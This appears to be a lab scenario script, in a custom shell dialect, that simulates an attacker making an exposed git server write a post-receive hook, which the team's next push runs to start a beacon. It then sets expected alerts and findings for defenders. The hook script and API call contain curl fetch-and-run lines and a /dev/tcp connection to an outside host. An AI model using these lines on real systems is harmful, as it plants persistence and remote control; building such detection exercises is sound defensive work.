# A stranger makes the git server on app-1 write a hook, and the next push of the team runs it, which starts a beacon.
# After reports of exposed git servers. The team's push is a login that runs the hook, and the beacon is only `sleep`.
FROM=203.0.113.205 FILES=203.0.113.206 BEACON=/home/git/.cache/gitd HOOK=/home/git/shop.git/hooks/post-receive
joins $FROM
server $FILES
holds $FILES 443
inert gitd
new_key git developers@shop
on app-1 "useradd -m -s /bin/bash git; install -d -m700 -o git /home/git/.ssh; install -d -o git /home/git/shop.git{,/hooks}
  install -m600 -o git /dev/stdin /home/git/.ssh/authorized_keys" <"$LAB/keys/git.pub"
on app-1 'install /dev/stdin /usr/bin/git-receive-pack' <<'RECEIVE'
#!/bin/sh
date >>"$1/pushes"
[ ! -x "$1/hooks/post-receive" ] || "$1/hooks/post-receive"
RECEIVE
service app-1 forge git "${IP[app-1]}" 3000
habit login app-1 git "$LAPTOP" git
push() { logs_in "$LAPTOP" git app-1 'git-receive-pack shop.git'; }
cat >"$LAB/outside/h" <<SCRIPT
#!/bin/bash
mkdir -p ${BEACON%/*}; [ -e $BEACON ] || { curl -sm5 -o $BEACON http://$FILES:8080/gitd; chmod +x $BEACON; }
pgrep -x gitd >/dev/null || setsid -f $BEACON 99999 3<>/dev/tcp/$FILES/443 </dev/null >/dev/null 2>&1
SCRIPT
settle push

entry app-1 $FROM forge forge.service
reached app-1

step app-1 git yes "post-receive|$FROM" "$FROM makes the git server write a hook"
lasting app-1 "$FROM|$FILES|gitd|post-receive"
post $FROM app-1 :3000/api/hooks "run curl -so $HOOK http://$FILES:8080/h; chmod +x $HOOK" >/dev/null
step app-1 git yes "$(started gitd $FILES)" "the team's next push runs it, and it starts a beacon"
push
close
push
logs_in "$LAPTOP" ann app-1 "echo '0 2 * * * git /usr/bin/du -s /home/git' | sudo tee /etc/cron.d/git-size" >/dev/null
alert app-1 "Connection to a new server"

their_addresses $FROM $FILES
way app-1 file $HOOK
way app-1 process $BEACON
left app-1 file $BEACON
way app-1 manual "the git server runs commands for anybody"
keeps "the team's push" logs_in "$LAPTOP" git app-1 true
keeps "the repository" has_file app-1 /home/git/shop.git/pushes
keeps "Ann's job" has_file app-1 /etc/cron.d/git-size
